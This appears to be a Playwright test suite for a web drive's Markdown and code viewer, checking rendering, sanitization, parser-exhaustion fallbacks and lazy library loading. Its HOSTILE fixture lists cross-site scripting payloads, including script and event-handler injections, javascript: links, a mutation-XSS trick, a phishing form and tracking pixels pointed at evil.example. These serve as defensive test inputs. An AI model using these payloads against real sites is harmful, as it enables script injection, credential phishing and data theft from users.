"""The viewer renders Markdown and highlights code, and hostile documents can do no harm."""

import pytest
from playwright.sync_api import expect

from web.pages import row, url

HOSTILE = """
<script>alert(1)</script>
<img src=x onerror=alert(2)>
<svg onload=alert(3)><a xlink:href="javascript:alert(4)">svg</a></svg>
<math><mtext><table><mglyph><xmp><!--</xmp><img title="--&gt;&lt;img src=x onerror=alert(5)&gt;"></table></math>
<iframe src="/api/v1/me?stolen"></iframe><object data="/api/v1/me?stolen"></object>
<form action="https://evil.example"><input name="password"><button>Log in</button></form>
<meta http-equiv="refresh" content="0; url=https://evil.example">
<cairn-login></cairn-login>
<p class="drawer" id="item-0" data-drop="trash" role="alert" aria-hidden="true" onclick="alert(6)">overlay</p>
<a name="caches" href=" jav&#x09;ascript:alert(7)" target="_top">raw link</a>

[script](javascript:alert(8)) [data](data:text/html,x) [relative](/api/v1/me?stolen) [no scheme](//evil.example)
![tracker](https://evil.example/pixel.png?stolen) ![own](/api/v1/me?stolen)
[safe](https://example.org '" onmouseover="alert(9)')

```"><img src=x onerror=alert(10)>
</code><script>alert(11)</script>
```

```constructor
x
```

```html
<img src=x onerror=alert(12)>
```

The end.
"""


@pytest.fixture
def view(open_page, anna, folder):
    """Opens a text in the viewer. Returns the page, and the URLs that it requests."""
    def view(name, text, **options):
        anna.put(folder, name, text.encode())
        page, requests = open_page(f"/drive/folder/{folder}", **options), []
        page.context.on("request", lambda request: requests.append(request.url))
        row(page, name).dblclick()
        return page, requests

    return view


def libraries(requests):
    return sorted({url.split("/vendor/")[1].split(".")[0] for url in requests if "/vendor/" in url})


def test_markdown_is_rendered(view):
    page, _ = view("notes.md", (
        "# Title\n\n- A list item that continues\n  on a `second line`.\n- [x] Done\n\n3. Third\n\n"
        "| a | b |\n|---|--:|\n| 1 | 2 |\n\n```swift\nlet a = 1 < 2\n```\n\nPress <kbd>F2</kbd>.\n"))
    article = page.locator(".markdown")
    expect(article.get_by_role("heading", name="Title", level=2)).to_be_visible()
    expect(article.locator("li code")).to_have_text("second line")
    expect(article.locator("li").nth(1)).to_have_text("☑ Done")
    expect(article.locator("ol")).to_have_attribute("start", "3")
    expect(article.locator("td[align=right]")).to_have_text("2")
    expect(article.locator("pre")).to_have_text("let a = 1 < 2")
    expect(article.locator("pre [data-token=keyword]")).to_have_text("let")
    expect(article.locator("kbd")).to_have_text("F2")


@pytest.mark.smoke
def test_hostile_markdown_runs_nothing_loads_nothing_and_imitates_nothing(view):
    # The sanitizer must be enough by itself, so the Content Security Policy is turned off.
    page, requests = view("hostile.md", HOSTILE, bypass_csp=True)
    article = page.locator(".markdown")
    expect(article).to_contain_text("The end.")
    elements = article.locator("*").evaluate_all("all => all.map((one) => [one.localName, one.getAttributeNames()])")
    assert {tag for tag, _ in elements} <= {"a", "code", "p", "pre", "span", "table"}
    assert {name for _, names in elements for name in names} == {"data-token", "href", "rel", "target", "title"}
    links = article.locator("a[href]").evaluate_all("all => all.map((one) => [one.href, one.target, one.rel])")
    assert links == [
        [href, "_blank", "noopener noreferrer"] for href in ("https://evil.example/pixel.png?stolen", "https://example.org/")]
    expect(article.locator("pre").last).to_have_text("<img src=x onerror=alert(12)>")
    assert [url for url in requests if "stolen" in url or "evil" in url or url.endswith("/x")] == []


@pytest.mark.parametrize("text", [">" * 100_000 + " deep", "[](" * 300_000], ids=["too deep", "too slow"])
def test_markdown_that_overwhelms_the_parser_is_shown_as_plain_text(view, text):
    page, _ = view("crafted.md", text)
    expect(page.get_by_text("Showing plain text.")).to_be_visible(timeout=30_000)
    expect(page.locator("pre.text")).to_be_visible()


@pytest.mark.parametrize("name, text, expected", [
    ("plain.txt", "fn main", []),
    ("plain.md", "*fn* main", ["marked", "purify"]),
    ("main.rs", "\nfn main() { 1 < 2 }", ["prism", "purify"]),
])
def test_libraries_are_loaded_only_when_needed(view, name, text, expected):
    page, requests = view(name, text)
    content = page.locator({"txt": "pre.text", "md": ".markdown em", "rs": "[data-token=keyword]"}[name.split(".")[1]])
    expect(content).to_contain_text("fn")
    page.wait_for_load_state("networkidle")
    assert libraries(requests) == expected
    if name == "main.rs":
        assert page.locator("pre.text").text_content() == text


def test_a_file_opened_during_a_slow_startup_gets_one_viewer(open_page, anna, folder):
    anna.put(folder, "early.txt", b"text")
    page, held = open_page(service_workers="block"), []
    page.wait_for_load_state("networkidle")
    page.route("**/api/v1/me", lambda route: held.append(route))
    page.goto(f"{url()}/drive/folder/{folder}")
    row(page, "early.txt").dblclick()
    expect(page.locator("pre.text")).to_be_visible()
    with page.expect_response("**/api/v1/gateways"):  # the last request of the startup
        held[0].continue_()
    page.wait_for_timeout(500)
    expect(page.locator("dialog.viewer")).to_have_count(1)
